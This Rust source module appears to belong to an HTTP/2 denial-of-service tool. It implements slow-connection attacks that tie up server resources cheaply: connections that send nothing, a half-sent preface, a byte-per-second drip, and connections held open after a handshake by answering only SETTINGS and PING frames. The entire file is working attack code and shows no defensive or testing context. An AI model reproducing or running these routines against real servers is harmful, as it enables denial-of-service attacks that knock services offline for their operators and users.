//! Connections that stay open at almost no cost to the attacker.

use std::{io, time::Duration};

use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::TcpStream,
    time::sleep,
};

use super::{
    AttackState, floods,
    frames::{ACK, HEADER_BYTES, PING, PREFACE, SETTINGS, frame, handshake},
};

/// The window of held connections.
const WINDOW_BYTES: u32 = 65_535;
/// Pause between two bytes.
const BYTE_INTERVAL: Duration = Duration::from_secs(1);
/// Maximum length of a frame that a server may send.
const FRAME_BYTES_MAX: usize = 16 * 1024;

/// Sends nothing until the server ends the connection.
pub(super) async fn silent(stream: TcpStream) -> io::Result<()> {
    let (read, _write) = stream.into_split();
    floods::discard(read).await
}

/// Sends half of the preface, and then nothing.
pub(super) async fn half_open(crowd: &AttackState, mut stream: TcpStream) -> io::Result<()> {
    let half = &PREFACE[..PREFACE.len() / 2];
    stream.write_all(half).await?;
    crowd.sent(half.len());
    silent(stream).await
}

/// Sends a byte a second, and begins again after the last.
pub(super) async fn byte_by_byte(crowd: &AttackState, stream: TcpStream, bytes: &[u8]) -> io::Result<()> {
    let (read, mut write) = stream.into_split();
    let drip = async {
        for byte in bytes.iter().cycle() {
            write.write_all(&[*byte]).await?;
            crowd.sent(1);
            sleep(BYTE_INTERVAL).await;
        }
        Ok(())
    };
    tokio::select! {
        read = floods::discard(read) => read,
        dripped = drip => dripped,
    }
}

/// Makes a full handshake, sends these frames, and then only keeps the connection alive: settings and pings are
/// answered.
pub(super) async fn hold_after_handshake(crowd: &AttackState, mut stream: TcpStream, frames: &[u8]) -> io::Result<()> {
    let begin = [handshake(WINDOW_BYTES), frames.to_vec()].concat();
    stream.write_all(&begin).await?;
    crowd.sent(begin.len());
    let mut header = [0; HEADER_BYTES];
    let mut payload = vec![0; FRAME_BYTES_MAX];
    loop {
        stream.read_exact(&mut header).await?;
        let length = u32::from_be_bytes([0, header[0], header[1], header[2]]) as usize;
        let payload = payload.get_mut(..length).ok_or_else(|| io::Error::other("the frame is too long"))?;
        stream.read_exact(payload).await?;
        let answer = match (header[3], header[4] & ACK) {
            (SETTINGS, 0) => frame(SETTINGS, ACK, 0, &[]),
            (PING, 0) => frame(PING, ACK, 0, payload),
            _ => continue,
        };
        stream.write_all(&answer).await?;
        crowd.sent(answer.len());
    }
}
